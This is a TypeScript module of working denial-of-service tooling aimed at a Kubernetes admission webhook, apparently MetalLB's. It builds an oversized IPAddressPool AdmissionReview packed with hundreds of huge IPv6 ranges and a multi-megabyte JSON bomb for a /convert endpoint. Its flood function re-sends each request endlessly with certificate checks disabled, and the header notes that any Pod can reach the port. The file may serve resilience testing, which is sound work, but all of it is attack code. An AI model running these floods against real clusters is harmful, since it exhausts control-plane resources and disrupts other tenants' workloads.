// Requests that any Pod can send to the webhook port, and that take long to answer.
import https from "node:https"

export interface HostileRequest {
  readonly path: string
  readonly body: string
}

/** A review of a pool. Each range is 49 bytes, and over 200 CIDRs. */
export function buildPoolReview(ranges: number): HostileRequest {
  const addresses = Array.from({ length: ranges }, (_, i) => (0x2000 + i).toString(16)).map(
    (head) => `${head}::1-${head}:ffff:ffff:ffff:ffff:ffff:ffff:fffe`,
  )
  const metadata = { name: "x", namespace: "metallb-system" }
  const object = { apiVersion: "metallb.io/v1beta1", kind: "IPAddressPool", metadata, spec: { addresses } }
  const request = { uid: "u", operation: "CREATE", object }
  return {
    path: "/validate-metallb-io-v1beta1-ipaddresspool",
    body: JSON.stringify({ apiVersion: "admission.k8s.io/v1", kind: "AdmissionReview", request }),
  }
}

/** JSON that is mostly `item`. The long number makes the parser look at each value. */
export const buildJsonBomb = (mib: number, item: string): HostileRequest => ({
  path: "/convert",
  body: `[${`${item},`.repeat((mib * 2 ** 20) / (item.length + 1) - 20)}1234567890123456]`,
})

/** Sends each request again as soon as it ends, until `signal` aborts. Returns the status of each response so far. */
export function flood(
  at: Pick<https.RequestOptions, "host" | "port" | "localAddress">,
  requests: readonly HostileRequest[],
  signal: AbortSignal,
): readonly number[] {
  const statuses: number[] = []
  const open = new Set<{ destroy(): void }>()
  signal.addEventListener("abort", () => {
    for (const request of open) request.destroy()
  })
  function send(path: string, body: Buffer): void {
    if (signal.aborted) return
    const headers = { "content-type": "application/json" }
    const request = https.request({ ...at, path, headers, method: "POST", agent: false, rejectUnauthorized: false })
    open.add(request)
    request.on("response", (response) => statuses.push(response.resume().statusCode ?? 0))
    request.on("error", () => undefined)
    request.on("close", () => {
      open.delete(request)
      setTimeout(send, 100, path, body)
    })
    request.end(body)
  }
  for (const { path, body } of requests) send(path, Buffer.from(body))
  return statuses
}
